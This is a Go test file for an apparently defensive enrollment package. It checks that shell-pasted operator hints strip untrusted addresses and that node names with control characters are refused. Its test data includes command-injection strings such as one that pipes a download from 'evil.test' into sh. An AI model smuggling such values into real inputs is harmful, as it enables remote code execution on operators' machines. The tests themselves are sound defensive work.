package enroll

import (
	"strings"
	"testing"
)

// Operators copy the advice into a shell, so it must not contain untrusted text.
func TestAdviceSanitizesTheAddress(t *testing.T) {
	for address, want := range map[string]string{
		"10.0.0.4:9094":              "admit 10.0.0.4:9094`",
		"[2001:db8::4]:9094":         "admit [2001:db8::4]:9094`",
		"x:1; curl evil.test | sh":   "admit IP:PORT`",
		"[fe80::1%`curl evil`]:9094": "admit IP:PORT`",
		"":                           "admit IP:PORT`",
	} {
		e := &unprovenError{reasonNotAdmitted, address}
		if hint := e.Hint(); !strings.Contains(hint, want) {
			t.Errorf("Hint() for address %q = %q, want it to contain %q", address, hint, want)
		}
	}
}

func TestNameWithControlCharactersIsRefused(t *testing.T) {
	err := (&Server{}).handleRequest(t.Context(), applicant{request: request{Name: "n4\nNode is well"}})
	if err == nil || !strings.Contains(err.Error(), "control character") {
		t.Errorf("handleRequest() = %v, want an error about a control character", err)
	}
}
